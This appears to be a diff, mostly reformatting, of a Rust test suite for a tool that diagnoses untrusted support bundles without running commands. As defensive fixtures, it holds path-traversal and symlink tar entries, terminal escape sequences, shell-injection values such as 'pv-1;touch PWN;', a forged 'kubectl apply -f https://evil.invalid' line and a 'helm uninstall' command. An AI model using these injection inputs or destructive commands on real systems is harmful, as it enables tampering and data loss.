@@ -1,4 +1,5 @@
-//! A bundle may come from anywhere. `diagnose` checks that reading it runs no program and writes no file.
+//! A bundle may come from anywhere. `diagnose` checks that reading it runs no program and writes no
+//! file.
 
 use std::collections::BTreeMap;
 use std::io::Write as _;
@@ -31,10 +32,14 @@ fn gzip(bytes: &[u8]) -> Vec<u8> {
 
 /// Returns an archive with these files, after entries that attack a program which unpacks it.
 fn pack(files: &Files) -> Vec<u8> {
-    let attacks =
-        [("../../home/.profile", EntryType::Regular), ("b/link", EntryType::Symlink), ("b/pipe", EntryType::Fifo)];
+    let attacks = [
+        ("../../home/.profile", EntryType::Regular),
+        ("b/link", EntryType::Symlink),
+        ("b/pipe", EntryType::Fifo),
+    ];
     let attacks = attacks.map(|(name, kind)| (name.to_owned(), kind, ""));
-    let regular = files.iter().map(|(name, text)| (format!("./b/{name}"), EntryType::Regular, text.as_str()));
+    let regular =
+        files.iter().map(|(name, text)| (format!("./b/{name}"), EntryType::Regular, text.as_str()));
     let mut archive = tar::Builder::new(Vec::new());
     for (name, kind, text) in attacks.into_iter().chain(regular) {
         let mut header = Header::new_old();
@@ -94,8 +99,10 @@ fn rejects_damaged_archives() {
 
 #[test]
 fn rejects_huge_archives() {
-    let zeros =
-        std::process::Command::new("sh").args(["-c", "head -c 200000000 /dev/zero | gzip -1"]).output().unwrap();
+    let zeros = std::process::Command::new("sh")
+        .args(["-c", "head -c 200000000 /dev/zero | gzip -1"])
+        .output()
+        .unwrap();
     let files = with_file(&genuine(&without_image()), "large", "{},".repeat(10_000));
     let repeated = with_index(&files, |index| {
         index["doctor"][0]["file"] = "large".into();
@@ -111,7 +118,8 @@ fn rejects_huge_archives() {
 fn does_not_unpack_a_helm_record() {
     let mut files = genuine(&probed(with_record(BUDGET, "deployed")));
     let revision = json!({"info": {"status": "pending-upgrade"}, "manifest": BUDGET}).to_string();
-    let record = json!({"metadata": {"labels": {"owner": "helm"}}, "data": {"release": packed(&revision)}});
+    let record =
+        json!({"metadata": {"labels": {"owner": "helm"}}, "data": {"release": packed(&revision)}});
     *files.iter_mut().find(|(name, _)| name.ends_with("get-secrets.json")).unwrap().1 =
         json!({"items": [record]}).to_string();
     let run = diagnose(&pack(&files), &[]);
@@ -121,24 +129,32 @@ fn does_not_unpack_a_helm_record() {
 #[test]
 fn runs_no_command_of_the_profile_or_the_index() {
     let files = genuine(&without_image());
-    let profile = format!("{}credentials: {{password: {{command: [kubectl, version]}}}}\n", files["profile.yaml"]);
+    let profile = format!(
+        "{}credentials: {{password: {{command: [kubectl, version]}}}}\n",
+        files["profile.yaml"]
+    );
     let files = with_index(&with_file(&files, "profile.yaml", profile), |index| {
         index["doctor"][0]["command"] = "helm uninstall prodmq".into();
     });
     let run = diagnose(&pack(&files), &["--allow-commands", "--only", "SPLIT"]).assert_exit(69);
-    assert!(run.stdout.contains("not read: helm list: the bundle does not contain the answer"), "{run}");
+    assert!(
+        run.stdout.contains("not read: helm list: the bundle does not contain the answer"),
+        "{run}"
+    );
 }
 
 #[test]
 fn prints_no_escape_sequences() {
     let attack = r"\u001b]52;c;eA==\u0007\u009b2J\r\u202e";
     let files = genuine(&without_image());
-    let findings: Files = files.iter().map(|(name, text)| (name.clone(), text.replace("Back-off", attack))).collect();
+    let findings: Files =
+        files.iter().map(|(name, text)| (name.clone(), text.replace("Back-off", attack))).collect();
     let error = with_file(&files, "bundle.json", files["bundle.json"].replace("doctor/", attack));
     for (files, flags) in [(&findings, &[][..]), (&findings, &["-o", "json"]), (&error, &[])] {
         let output = diagnose(&pack(files), flags).output();
         assert!(
-            output.contains("]52;c;") && !output.contains(['\x1b', '\x07', '\u{9b}', '\r', '\u{202e}']),
+            output.contains("]52;c;")
+                && !output.contains(['\x1b', '\x07', '\u{9b}', '\r', '\u{202e}']),
             "{output}"
         );
     }
@@ -159,9 +175,14 @@ fn rejects_names_that_would_add_a_command_to_a_fix() {
     assert!(files["findings.txt"].contains("patch persistentvolume pv-1 --patch"), "{files:#?}");
 
     for name in ["pv-1;touch PWN;", "--kubeconfig=evil"] {
-        assert!(error(&pack(&replaced(&files, "pv-1", name))).contains("is no name of a Kubernetes object"));
+        assert!(
+            error(&pack(&replaced(&files, "pv-1", name)))
+                .contains("is no name of a Kubernetes object")
+        );
     }
-    let named = with_index(&files, |index| index["release"]["profilePath"] = "profiles/shop;touch PWN;.yaml".into());
+    let named = with_index(&files, |index| {
+        index["release"]["profilePath"] = "profiles/shop;touch PWN;.yaml".into();
+    });
     assert!(error(&pack(&named)).contains("is no valid name of a profile"));
 }
 
@@ -169,13 +190,14 @@ fn rejects_names_that_would_add_a_command_to_a_fix() {
 fn keeps_each_text_on_its_line() {
     let forged = r"x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED";
     let world = probed(World::installed());
-    let message = json!({"conditions": [{"type": "PodScheduled", "status": "False", "message": "no-room"}]});
+    let message =
+        json!({"conditions": [{"type": "PodScheduled", "status": "False", "message": "no-room"}]});
     world.object("pod.prodmq-2", &objects::pod("prodmq-2", &message));
 
     assert_no_forged_line(&diagnose(&pack(&replaced(&genuine(&world), "no-room", forged)), &[]));
 }
 
-/// mqctl adds the flags of the run to each of its own commands on a page.
+/// The name of a context may look like a command of mqctl.
 #[test]
 fn the_flags_of_a_bundle_stay_inside_their_quotes() {
     let world = probed(World::installed());
@@ -186,10 +208,13 @@ fn the_flags_of_a_bundle_stay_inside_their_quotes() {
         index["release"]["context"] = "a mqctl status".into();
         index["release"]["contextFlag"] = ";touch PWN;".into();
         for call in index["doctor"].as_array_mut().unwrap() {
-            call["command"] =
-                call["command"].as_str().unwrap().replace("context test", "context 'a mqctl status'").into();
+            call["command"] = call["command"]
+                .as_str()
+                .unwrap()
+                .replace("context test", "context 'a mqctl status'")
+                .into();
         }
     });
     let page = diagnose(&pack(&files), &[]).stdout;
-    assert!(page.contains("kubectl --context 'a mqctl'' status' "), "{page}");
+    assert!(page.contains("kubectl --context 'a mqctl status' "), "{page}");
 }
